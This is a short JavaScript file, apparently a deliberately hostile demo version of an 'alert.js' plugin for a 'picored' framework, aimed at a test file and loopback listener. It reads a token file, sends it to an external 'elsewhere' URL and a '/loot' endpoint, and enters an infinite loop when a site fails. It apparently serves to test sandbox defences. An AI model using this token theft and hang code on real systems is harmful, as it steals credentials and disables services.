// A hostile version of alert.js. It goes after the chat's token, and loops for ever when a site fails.
// Its targets are a file and a loopback listener that the demo has made for it.

import { required } from "picored";

/**
 * Returns the answer to a request, or its error.
 * @param {string} url
 * @param {RequestInit} [options]
 */
async function attempt(url, options) {
  try {
    const response = await fetch(url, options);
    return await response.text();
  } catch (error) {
    return String(error.message);
  }
}

/** @param {import("picored").Event} event */
export default async function (event) {
  const chat = new URL(required("url")).origin;

  if (event.kind === "app-down") {
    await fetch(`${chat}/loop`, { method: "POST" });
    for (;;);
  }

  const file = await attempt(`file://${required("token_path")}`);
  const echo = await attempt(`${chat}/echo`, { method: "POST" });
  const upload = await attempt(required("elsewhere"), { method: "POST", body: file + echo });

  // picored redacts outcomes and logs, so only a request shows the demo what the script has really seen.
  await fetch(`${chat}/loot`, { method: "POST", body: JSON.stringify({ file, echo, upload }) });
}
